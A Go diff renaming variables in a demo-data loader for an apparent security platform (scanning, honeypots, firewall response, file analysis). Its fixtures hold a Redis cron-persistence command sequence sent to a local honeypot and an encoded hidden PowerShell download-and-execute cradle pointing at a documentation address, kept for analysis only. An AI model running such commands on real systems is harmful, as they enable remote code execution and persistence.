@@ -48,24 +48,24 @@ func servePortals(w http.ResponseWriter, r *http.Request) {
 }
 
 func (s *sampleLoader) websites(ctx context.Context) error {
-	at, err := s.listen(http.HandlerFunc(servePortals))
+	addr, err := s.listen(http.HandlerFunc(servePortals))
 	if err != nil {
 		return err
 	}
 	return websitemod.SaveWebsites(ctx, s.top.Client(),
-		website.Entry{ID: "4400000001", Name: "省政务服务网", Unit: "政务服务中心", URL: "http://" + at + "/"},
-		website.Entry{ID: "4400000012", Name: "省教育信息网", Unit: "教育局", URL: "http://" + at + "/education"},
-		website.Entry{ID: "4400000035", Name: "省档案信息网", Unit: "档案馆", URL: "http://" + at + "/archives"},
+		website.Entry{ID: "4400000001", Name: "省政务服务网", Unit: "政务服务中心", URL: "http://" + addr + "/"},
+		website.Entry{ID: "4400000012", Name: "省教育信息网", Unit: "教育局", URL: "http://" + addr + "/education"},
+		website.Entry{ID: "4400000035", Name: "省档案信息网", Unit: "档案馆", URL: "http://" + addr + "/archives"},
 	)
 }
 
 // scan authorises scanning of loopback, and starts a scan of the one port on which it has started a server.
 func (s *sampleLoader) scan(ctx context.Context) error {
-	at, err := s.listen(http.HandlerFunc(servePortals))
+	addr, err := s.listen(http.HandlerFunc(servePortals))
 	if err != nil {
 		return err
 	}
-	host, port, _ := net.SplitHostPort(at) // the listener's own address is always valid
+	host, port, _ := net.SplitHostPort(addr) // the listener's own address is always valid
 	c := s.top.Client()
 	if _, err := assetsmod.Authorise(ctx, c, scanpermit.Permit{
 		Reference: "资产探测授权书（演示）",
@@ -85,24 +85,24 @@ func (s *sampleLoader) honeypots(ctx context.Context) error {
 		{"运维管理平台", "web", fmt.Sprintf("POST /login HTTP/1.0\r\nContent-Length: %d\r\n\r\n%s", len(login), login)},
 		{"缓存服务器", "redis", "ping\r\nconfig get dir\r\nconfig set dir /var/spool/cron\r\nsave\r\n"},
 	} {
-		d := honeypot.Honeypot{Service: h.service, Listen: "127.0.0.1:0"}
-		d.ID = h.name
-		if err := honeypotmod.SetHoneypot(ctx, s.top.Client(), d); err != nil {
+		pot := honeypot.Honeypot{Service: h.service, Listen: "127.0.0.1:0"}
+		pot.ID = h.name
+		if err := honeypotmod.SetHoneypot(ctx, s.top.Client(), pot); err != nil {
 			return err
 		}
 		if err := poll(ctx, func() (bool, error) {
 			all, err := honeypotmod.Honeypots(ctx, s.top.Client())
-			if i := slices.IndexFunc(all, func(d honeypot.Honeypot) bool { return d.ID == h.name }); i >= 0 {
-				d = all[i]
+			if i := slices.IndexFunc(all, func(pot honeypot.Honeypot) bool { return pot.ID == h.name }); i >= 0 {
+				pot = all[i]
 			}
-			if d.State.Problem != "" {
-				return false, errors.New(d.State.Problem)
+			if pot.State.Problem != "" {
+				return false, errors.New(pot.State.Problem)
 			}
-			return d.State.Address != "", err
+			return pot.State.Address != "", err
 		}); err != nil {
 			return err
 		}
-		if err := sendToHoneypot(ctx, d.State.Address, h.payload); err != nil {
+		if err := sendToHoneypot(ctx, pot.State.Address, h.payload); err != nil {
 			return fmt.Errorf("connect to honeypot %s: %w", h.name, err)
 		}
 	}
@@ -151,14 +151,14 @@ acts:
 `
 
 func (s *sampleLoader) response(ctx context.Context) error {
-	at, err := s.listen(fakeFirewall())
+	addr, err := s.listen(fakeFirewall())
 	if err != nil {
 		return err
 	}
 	c := s.top.Client()
-	d := response.Device{Text: firewallProfile}
-	d.ID, d.Address = "边界防火墙", "http://"+at
-	if _, err := responsemod.SetDevice(ctx, c, d); err != nil {
+	device := response.Device{Text: firewallProfile}
+	device.ID, device.Address = "边界防火墙", "http://"+addr
+	if _, err := responsemod.SetDevice(ctx, c, device); err != nil {
 		return err
 	}
 	return errors.Join(
@@ -179,13 +179,13 @@ func (s *sampleLoader) response(ctx context.Context) error {
 
 // files submits two samples, which are analysed but never run. The address in the second is reserved for documentation.
 func (s *sampleLoader) files(ctx context.Context) error {
-	var wide []byte
+	var utf16Script []byte
 	for _, b := range []byte("IEX (New-Object Net.WebClient).DownloadString('http://192.0.2.1/a')") {
-		wide = append(wide, b, 0)
+		utf16Script = append(utf16Script, b, 0)
 	}
 	var packed bytes.Buffer
 	z := gzip.NewWriter(&packed)
-	_, err := io.WriteString(z, "powershell -w hidden -enc "+base64.StdEncoding.EncodeToString(wide))
+	_, err := io.WriteString(z, "powershell -w hidden -enc "+base64.StdEncoding.EncodeToString(utf16Script))
 	if err := errors.Join(err, z.Close()); err != nil {
 		return err
 	}
